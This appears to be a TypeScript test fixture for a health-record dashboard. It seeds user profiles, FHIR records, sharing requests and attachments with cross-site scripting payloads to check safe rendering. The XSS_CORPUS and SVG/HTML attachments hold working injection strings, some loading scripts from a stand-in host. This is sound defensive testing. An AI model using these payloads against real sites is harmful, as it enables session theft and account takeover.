import { readFileSync } from 'node:fs';
import { fileURLToPath } from 'node:url';
import { toHex, utf8 } from '#crypto';
import { emptyProfile, type PhrClient, type Profile, type UploadRecord } from '#client/sdk';
import { categoryOf, clinicalMonthOf, keywordsOf, studyPurpose } from '#client/clinical';
import { DashboardFixture } from './dashboard-fixture.ts';

export const XSS_PASSPHRASE = 'eleven owls behind the barn';
const BUNDLE = '../../../fixtures/fhir/Luna60_McCullough561_6662f0ca-b617-4e02-8f55-7275e9f49aa0.json';
const DAY_MS = 24 * 3_600_000;

/** A short payload that runs or loads something, for short fields. `at` identifies the field. */
export const xssPayload = (at: string): string => `<x-s>${at}</x-s><img src=/xss onerror=xss()>`;

/** Payloads for long fields: elements, attributes, URLs, comments, templates and broken quotes. */
export const XSS_CORPUS = [
  '<script>xss()</script>',
  '"><script src=//xss.invalid/x.js></script>',
  '<img src=x onerror=xss()>',
  '<svg/onload=xss()>',
  '<svg><script>xss()</script></svg>',
  '<iframe srcdoc="<script>parent.xss()</script>"></iframe>',
  '<a href="javascript:xss()">a</a>',
  '<form action=//xss.invalid><input name=x><button formaction=javascript:xss()>',
  '<style>@import url(//xss.invalid/x.css);*{background:url(//xss.invalid/b)}</style>',
  '<link rel=stylesheet href=//xss.invalid/l.css><base href=//xss.invalid/>',
  '<meta http-equiv=refresh content="0;url=//xss.invalid/">',
  '<object data=//xss.invalid/o></object><embed src=//xss.invalid/e>',
  '<details open ontoggle=xss()><summary>s</summary></details>',
  '<math><mtext><table><mglyph><style><img src=x onerror=xss()>',
  '</textarea></title></pre>--><x-s>out</x-s>',
  '{{constructor.constructor("xss()")()}}${xss()}#{xss()}<%= xss() %>',
  '\u202e<x-s>turned</x-s>\u0000\u2028xss()',
].join(' ');

/** Structural fields, which get no payload because changing them would change the kind of resource. */
const KEPT = new Set([
  'resourceType',
  'id',
  'system',
  'code',
  'status',
  'reference',
  'contentType',
  'data',
  'url',
]);
const isTime = (text: string): boolean => /^\d{4}-\d\d(-\d\dT?.*)?$/.test(text);

/** Replaces every text in a resource, at any depth, with a payload; `[]` if there is none. */
export function withXssPayloads(value: unknown, at: string): unknown {
  if (typeof value === 'string') return isTime(value) ? value : xssPayload(at);
  if (Array.isArray(value)) return value.map((each) => withXssPayloads(each, at));
  if (typeof value !== 'object' || value === null) return value;
  return Object.fromEntries(
    Object.entries(value).map(([name, each]) => [
      name,
      KEPT.has(name) && typeof each === 'string' ? each : withXssPayloads(each, `${at}.${name}`),
    ]),
  );
}

type Resource = Record<string, unknown> & { resourceType: string };

/** One resource of every type that Synthea writes, with payloads in all its texts and its narrative. */
export function xssResources(): Resource[] {
  const text = readFileSync(fileURLToPath(new URL(BUNDLE, import.meta.url)), 'utf8');
  const { entry } = JSON.parse(text) as { entry: { resource: Resource }[] };
  const first = new Map(
    entry.map(({ resource }) => [resource.resourceType, resource]).toReversed() as [string, Resource][],
  );
  const div = `<div xmlns="http://www.w3.org/1999/xhtml">${XSS_CORPUS}</div>`;
  const small = [...first.values()].filter((resource) => JSON.stringify(resource).length < 24 * 1024);
  return [...small, ...MORE].map((resource) => ({
    ...(withXssPayloads(resource, resource.resourceType) as Resource),
    text: { status: 'generated', div },
  }));
}

const attachment = (contentType: string, body: string, title: string): Resource => ({
  resourceType: 'DocumentReference',
  status: 'current',
  description: title,
  date: new Date().toISOString(),
  content: [{ attachment: { contentType, title, data: Buffer.from(body).toString('base64') } }],
});

const SVG = `<svg xmlns="http://www.w3.org/2000/svg" onload="xss()"><script>xss()</script></svg>`;
/**
 * Resource types that Synthea does not generate, and documents with active content that a browser could
 * execute.
 */
const MORE: Resource[] = [
  { resourceType: 'Device', deviceName: [{ name: 'x', type: 'user-friendly-name' }], type: { text: 'x' } },
  { resourceType: 'Organization', name: 'x', alias: ['x'] },
  { resourceType: 'Practitioner', name: [{ family: 'x', given: ['x'], text: 'x' }] },
  attachment('text/html', `<h1>page</h1>${XSS_CORPUS}`, 'html'),
  attachment('image/svg+xml', SVG, 'svg'),
  attachment('text/plain', XSS_CORPUS, 'plain'),
];

function recordOf(resource: Resource): UploadRecord {
  const [category, month] = [categoryOf(resource), clinicalMonthOf(resource)];
  const keywords = keywordsOf(resource, { category, month });
  return { resource: utf8(JSON.stringify(resource)), category, month, keywords };
}

const vital = (value: number): Resource => ({
  resourceType: 'Observation',
  status: 'final',
  category: [
    {
      coding: [{ code: 'vital-signs', system: 'http://terminology.hl7.org/CodeSystem/observation-category' }],
    },
  ],
  code: {
    coding: [{ system: 'http://loinc.org', code: '8867-4', display: xssPayload('Observation.display') }],
  },
  effectiveDateTime: new Date(Date.now() - DAY_MS).toISOString(),
  valueQuantity: {
    value,
    unit: xssPayload('Observation.unit'),
    code: '/min',
    system: 'http://unitsofmeasure.org',
  },
  note: [{ text: XSS_CORPUS }],
});

/** A network in which every writable text holds a payload, and every role has something to view. */
export class XssFixture {
  readonly fixture: DashboardFixture;
  readonly clients = new Map<string, PhrClient>();
  /** Records of the patient, by id. */
  records: string[] = [];
  /** Requests to the patient: one pending and one refused. */
  requests: string[] = [];

  private constructor(fixture: DashboardFixture) {
    this.fixture = fixture;
  }

  static async open(fromPort: number): Promise<XssFixture> {
    const all = new XssFixture(await DashboardFixture.open('hostile texts', fromPort));
    try {
      await all.#people();
      await all.#care();
      await all.#sharing();
      await all.#emergency();
      await all.fixture.level();
      return all;
    } catch (error) {
      // Close the fixture here, because nothing else would stop its processes.
      await all.fixture.close();
      throw error;
    }
  }

  client(name: string): PhrClient {
    return this.clients.get(name)!;
  }

  id(name: string): string {
    return toHex(this.client(name).keys.id);
  }

  async #people(): Promise<void> {
    const people = [
      ['maria', 'patient', 'north'],
      ['alice', 'doctor', 'north'],
      ['bob', 'doctor', 'east'],
      ['rhea', 'researcher', 'east'],
      ['ada', 'auditor', 'north'],
      ['pia', 'patient', 'north'],
      ['sten', 'patient', 'north'],
    ] as const;
    for (const [name, role, at] of people) {
      const client = await this.fixture.client(name, at);
      await client.people.register({ role, home: client.nodeId, profile: profileOf(name) });
      this.clients.set(name, client);
      if (name === 'pia') continue;
      await this.fixture.approve(toHex(client.keys.id), at);
      await client.account.addPassphrase({
        name: xssPayload(`account ${name}`).slice(0, 64),
        passphrase: XSS_PASSPHRASE,
      });
    }
    const admin = await this.fixture.client(this.fixture.node().administrators[0]!);
    await admin.account.addPassphrase({ name: 'admin', passphrase: XSS_PASSPHRASE });
    await admin.people.suspend(this.client('sten').keys.id, xssPayload('suspended because'));
    this.clients.set('admin', admin);
  }

  async #care(): Promise<void> {
    const [maria, alice] = [this.client('maria'), this.client('alice')];
    await this.client('admin').care.assign(maria.keys.id, alice.keys.id);
    await maria.care.acceptAssignment(alice.keys.id);
    const resources = [...xssResources(), vital(71), vital(74)];
    const uploaded = await maria.records.upload({ patient: maria.keys.id, records: resources.map(recordOf) });
    this.records = uploaded.map(({ recordId }) => toHex(recordId));
    await maria.account.addPasskey({ prf: new Uint8Array(32).fill(3), label: xssPayload('passkey') });
  }

  async #sharing(): Promise<void> {
    const [maria, bob, rhea] = [this.client('maria'), this.client('bob'), this.client('rhea')];
    const patient = maria.keys.id;
    const months = [clinicalMonthOf(vital(1))];
    const terms = { patient, categories: ['vital-signs'], months, expiresAtMs: Date.now() + 30 * DAY_MS };
    await maria.sharing.grant({ ...terms, delegate: bob.keys.id, purpose: 'TREAT' });
    const study = studyPurpose({ protocol: 'XSS-2026-001', title: xssPayload('study') });
    await maria.sharing.grant({ ...terms, delegate: rhea.keys.id, purpose: study });
    await this.fixture.level();
    const { request } = await bob.sharing.requestAccess({ patient, to: patient, message: XSS_CORPUS });
    const refused = await rhea.sharing.requestAccess({
      patient,
      to: patient,
      message: xssPayload('asked by rhea'),
    });
    this.requests = [request, refused.request].map(toHex);
    await this.fixture.level();
    const waiting = await maria.sharing.requests();
    const asked = waiting.find(({ from }) => toHex(from) === this.id('rhea'))!;
    await maria.sharing.refuseRequest(asked, xssPayload('refused because'));
  }

  async #emergency(): Promise<void> {
    const [maria, bob] = [this.client('maria'), this.client('bob')];
    const summary = utf8(
      JSON.stringify(withXssPayloads({ resourceType: 'AllergyIntolerance', code: { text: 'x' } }, 'allergy')),
    );
    const record = {
      resource: summary,
      category: 'emergency',
      month: 'all',
      keywords: ['type:allergyintolerance'],
    };
    await maria.records.upload({ patient: maria.keys.id, records: [record] });
    await maria.emergencies.optIn({ patient: maria.keys.id });
    const text = xssPayload('emergency because');
    const asked = { patient: maria.keys.id, reason: 'BTG', text, lifetimeMs: DAY_MS } as const;
    await this.fixture.level();
    await bob.emergencies.request(asked);
  }
}

function profileOf(name: string): Profile {
  const at = (field: string): string => xssPayload(`${name} ${field}`);
  return {
    ...emptyProfile,
    family: at('family'),
    given: at('given'),
    number: at('number'),
    speciality: at('speciality'),
    contact: at('contact'),
    message: at('message'),
  };
}
